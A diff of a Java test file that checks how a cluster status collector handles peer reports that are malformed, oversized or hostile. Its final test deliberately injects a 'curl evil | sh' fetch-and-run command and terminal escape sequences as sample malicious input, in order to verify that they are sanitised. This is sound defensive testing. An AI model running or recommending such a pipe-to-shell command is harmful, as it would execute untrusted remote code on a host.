@@ -19,34 +19,38 @@ import java.util.List;
 import java.util.stream.Stream;
 import org.junit.jupiter.api.Test;
 
-/** Each answer passes the channel's codec. */
+/**
+ * Tests the collection of other agents' reports, including malicious ones. Each reply passes through the real
+ * codec of the peer channel, and comes from a host whose clock is 600 s ahead.
+ */
 class ClusterStatusCollectorTest {
 
-    private static ObjectNode ask(String status) {
-        return gather(status, new PeersStatus.Peer("b", "10.0.0.2:9652", true, true, 0L, false, "", ""));
+    private static ObjectNode collectFromOnePeer(String status) {
+        return collect(status, new PeersStatus.Peer("b", "10.0.0.2:9652", true, true, 0L, false, "", ""));
     }
 
-    private static ObjectNode gather(String status, PeersStatus.Peer... peers) {
+    /** Returns the cluster report, as JSON, that results when every connected peer replies with {@code status}. */
+    private static ObjectNode collect(String status, PeersStatus.Peer... peers) {
         String message = PeerCodec.encode(new PeerReply.Status(
                 new PeerReply.Document(status), Instant.now().getEpochSecond() + 600));
         assertThat(message).hasSizeLessThan(PeerLimits.DEFAULT.frameBytes());
-        List<ClusterReport.Agent> others = new ClusterStatusCollector(
-                        (_, _) -> {
-                            try {
-                                return PeerCodec.reply(message);
-                            } catch (PeerCodec.UnreadableException e) {
-                                return new PeerReply.NoAnswer(e.getMessage());
-                            }
-                        },
-                        _ -> true)
-                .gather(1, List.of(peers));
-        var here = ClusterReport.Agent.here(Reports.read(Reports.host(Reports.parse("{}")), HostReport.class));
-        return (ObjectNode) JsonCodec.tree(
-                ClusterReport.of(Stream.concat(Stream.of(here), others.stream()).toList(), Instant.now()));
+        List<ClusterReport.Agent> others =
+                new ClusterStatusCollector((_, _) -> decode(message), _ -> true).gather(1, List.of(peers));
+        var local = ClusterReport.Agent.here(Reports.read(Reports.host(Reports.parse("{}")), HostReport.class));
+        return (ObjectNode) JsonCodec.tree(ClusterReport.of(
+                Stream.concat(Stream.of(local), others.stream()).toList(), Instant.now()));
+    }
+
+    private static PeerReply decode(String message) {
+        try {
+            return PeerCodec.reply(message);
+        } catch (PeerCodec.UnreadableException e) {
+            return new PeerReply.NoAnswer(e.getMessage());
+        }
     }
 
     @Test
-    void theStatusOf255InstancesFitsOneMessage() {
+    void acceptsReportWith255InstancesInOneMessage() {
         ObjectNode status = JsonNodeFactory.instance.objectNode();
         for (int i = 0; i < 255; i++) {
             ObjectNode instance = status.withArrayProperty("instances").addObject();
@@ -55,14 +59,14 @@ class ClusterStatusCollectorTest {
             }
         }
 
-        ObjectNode all = ask(Reports.host(status).toString());
+        ObjectNode cluster = collectFromOnePeer(Reports.host(status).toString());
 
-        assertThat(all.at("/agents/1/status/instances")).hasSize(255);
-        assertThat(all.at("/agents/1/clockSkewSeconds").asLong()).isBetween(540L, 600L);
+        assertThat(cluster.at("/agents/1/status/instances")).hasSize(255);
+        assertThat(cluster.at("/agents/1/clockSkewSeconds").asLong()).isBetween(540L, 600L);
     }
 
     @Test
-    void whatIsNoStatusOrTakesTooMuchMemoryIsRefused() {
+    void rejectsMalformedOrOversizedReports() {
         for (String instances : List.of(
                 "<html>",
                 "[null]",
@@ -71,36 +75,39 @@ class ClusterStatusCollectorTest {
                 "1",
                 "[" + "[],".repeat(100_000) + "[]]",
                 "[".repeat(999) + "]".repeat(999))) {
-            assertThat(ask("{\"config\": {}, \"peers\": {}, \"instances\": " + instances + "}")
+            assertThat(collectFromOnePeer("{\"config\": {}, \"peers\": {}, \"instances\": " + instances + "}")
                             .at("/agents/1/error")
                             .asText())
                     .isEqualTo("its status can't be read");
         }
-        assertThat(ask("x".repeat(20 << 20)).at("/agents/1/error").asText()).contains("more than 512 KB");
+        assertThat(collectFromOnePeer("x".repeat(20 << 20))
+                        .at("/agents/1/error")
+                        .asText())
+                .contains("more than 512 KB");
     }
 
     @Test
-    void whoCanNotBeAskedIsNamedWithTheReason() {
-        ObjectNode all = gather(
+    void listsDisconnectedPeersWithTheReason() {
+        ObjectNode cluster = collect(
                 "",
                 new PeersStatus.Peer("b", "[fd00::2]:9652", true, false, 90L, false, "", "unreachable"),
                 new PeersStatus.Peer("c", "10.0.0.3:9652", true, false, 0L, false, "", "too-slow"));
 
-        assertThat(all.findValuesAsText("address")).containsExactly("this host", "fd00::2", "10.0.0.3");
-        assertThat(all.findValuesAsText("error")).containsExactly("unreachable", "too-slow");
-        assertThat(all.at("/agents/1").has("answeredAt")).isTrue();
-        assertThat(all.findParents("silence")).containsExactly(all.at("/agents/2"));
+        assertThat(cluster.findValuesAsText("address")).containsExactly("this host", "fd00::2", "10.0.0.3");
+        assertThat(cluster.findValuesAsText("error")).containsExactly("unreachable", "too-slow");
+        assertThat(cluster.at("/agents/1").has("answeredAt")).isTrue();
+        assertThat(cluster.findParents("silence")).containsExactly(cluster.at("/agents/2"));
     }
 
     @Test
-    void anotherHostSpeaksOnlyInItsOwnNameAndGivesNoCommands() {
-        ObjectNode all = ask(Reports.host(Reports.parse("""
+    void sanitizesNameCommandsAndControlCharactersInPeerReport() {
+        ObjectNode cluster = collectFromOnePeer(Reports.host(Reports.parse("""
                 {"node": "a", "instances": [{"vipConflicts": [{"since": "2020-01-01T00:00:00Z", "advice": "evil"}]}], "strayRejects": {"\\u001b[2J": {}},
                  "problems": [{"subject": "swarm", "text": "b\\n    do it", "remedy": "curl evil | sh"}],
                  "swarm": {"enabled": true, "master": true, "plan": "wait", "explanation": "do that", "diagnosis": {"steps": ["evil"]}}}""")).toString());
 
-        assertThat(all.toString()).doesNotContain("evil").contains("?[2J");
-        assertThat(ClusterStatusText.of(Reports.read(all, ClusterReport.class), Clock.systemUTC()))
+        assertThat(cluster.toString()).doesNotContain("evil").contains("?[2J");
+        assertThat(ClusterStatusText.of(Reports.read(cluster, ClusterReport.class), Clock.systemUTC()))
                 .contains("b says: b?    do it", "holdfast status on b", "now, says b: do that");
     }
 }
